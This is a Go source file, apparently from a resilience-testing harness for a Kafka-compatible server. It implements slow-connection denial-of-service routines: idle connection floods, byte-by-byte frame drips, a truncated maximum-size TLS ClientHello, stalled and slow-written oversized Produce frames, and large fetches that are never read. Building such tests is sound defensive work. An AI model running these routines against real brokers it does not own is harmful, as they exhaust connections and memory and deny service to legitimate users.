package main

import (
	"bytes"
	"encoding/binary"
	"time"

	"kaasd/internal/codec/message"
	"kaasd/internal/kafka"
)

// listenerFor alternates workers between the PLAINTEXT and SASL listeners.
func (run *attackRun) listenerFor(i int) string {
	if i%2 == 0 {
		return run.plain
	}
	return run.sasl
}

// dialInterval staggers the dials. Opening 10,000 connections takes about a fifth of the
// default attack time.
const dialInterval = 150 * time.Microsecond

// hold opens the configured number of connections and calls use on each.
func (run *attackRun) hold(address func(int) string, use func(*attackConn)) {
	run.once(run.connections, func(i int) {
		run.pause(time.Duration(i) * dialInterval)
		if conn := run.dial(address(i)); conn != nil {
			defer conn.reset()
			use(conn)
		}
	})
}

func silence(run *attackRun) {
	run.hold(run.listenerFor, (*attackConn).drain)
}

func drip(run *attackRun) {
	frame := append(binary.BigEndian.AppendUint32(nil, 1<<20), 0, byte(kafka.KeyMetadata), 0, 1)
	sasl := append(binary.BigEndian.AppendUint32(nil, 100<<10), 0, byte(kafka.KeySASLHandshake), 0, 1)
	run.hold(run.listenerFor, func(conn *attackConn) {
		bytes := frame
		if conn.RemoteAddr().String() == run.sasl {
			bytes = sasl
		}
		for i := 0; conn.send(bytes[min(i, len(bytes)-1):][:1]) && run.pause(time.Second); i++ {
			run.rounds.Add(1)
		}
	})
}

func tlsSilence(run *attackRun) {
	run.hold(func(int) string { return run.tls }, (*attackConn).drain)
}

// tlsMessages sends a maximum-size ClientHello except for its last byte.
func tlsMessages(run *attackRun) {
	const record = 16 << 10
	message := append([]byte{1, 0, 0xff, 0xff}, make([]byte, 0xffff-1)...) // ClientHello, RFC 8446 section 4
	var partial []byte
	for len(message) > 0 {
		part := message[:min(record, len(message))]
		message = message[len(part):]
		partial = append(binary.BigEndian.AppendUint16(append(partial, 22, 3, 1), uint16(len(part))), part...)
	}
	run.hold(func(int) string { return run.tls }, func(conn *attackConn) {
		if conn.send(partial) {
			conn.drain()
		}
	})
}

// stalled sends the start of a large frame and reconnects when the target closes the
// connection.
func stalled(run *attackRun) {
	partial := [2][]byte{}
	for i, size := range []uint32{256 << 10, maxFrame} {
		partial[i] = append(binary.BigEndian.AppendUint32(nil, size), append(requestHeader(kafka.KeyProduce, produceVersion), make([]byte, 1<<10)...)...)
	}
	run.repeat(min(run.connections, 1000), func(i int) {
		if conn := run.dial(run.plain); conn != nil {
			defer conn.reset()
			if conn.send(partial[i%2]) {
				conn.drain()
			}
		}
	})
}

// slowWriters sends large frames at 32 KiB/s.
func slowWriters(run *attackRun) {
	head := append(binary.BigEndian.AppendUint32(nil, maxFrame), 0, byte(kafka.KeyProduce), 0, 9)
	second := make([]byte, 32<<10)
	run.once(min(run.connections, 1000), func(i int) {
		run.pause(time.Duration(i) * dialInterval)
		conn := run.dial(run.plain)
		if conn == nil {
			return
		}
		defer conn.reset()
		for more := conn.send(head); more && run.pause(time.Second); more = conn.send(second) {
			run.rounds.Add(1)
		}
	})
}

// backlogBytes is the amount of data stored for slowReaders.
const backlogBytes = 64 << 20

func storeBacklog(t *target) error {
	s, err := t.session()
	if err != nil {
		return err
	}
	defer s.nc.Close()
	if err := s.newTopic("backlog", 1); err != nil {
		return err
	}
	frame, err := produce("backlog", batchOf(bytes.Repeat([]byte{'x'}, 1<<20-100), noSkew))
	if err != nil {
		return err
	}
	for range backlogBytes >> 20 {
		if err := s.produceChecked(frame); err != nil {
			return err
		}
	}
	return nil
}

// slowReaders sends three large fetches per connection and never reads.
func slowReaders(run *attackRun) {
	fetch := must(encode(kafka.KeyFetch, 12, &message.FetchRequest{ReplicaID: -1, MaxBytes: 50 << 20, MinBytes: 1, SessionEpoch: -1,
		Topics: []message.FetchTopic{{Topic: "backlog", Partitions: []message.FetchPartition{{
			CurrentLeaderEpoch: -1, LastFetchedEpoch: -1, LogStartOffset: -1, PartitionMaxBytes: 50 << 20,
		}}}}}))
	run.once(min(run.connections, 1000), func(i int) {
		run.pause(time.Duration(i) * dialInterval)
		conn := run.dial(run.plain)
		if conn == nil {
			return
		}
		defer conn.reset()
		for range 3 {
			conn.send(fetch)
			run.rounds.Add(1)
		}
		<-run.ctx.Done()
	})
}
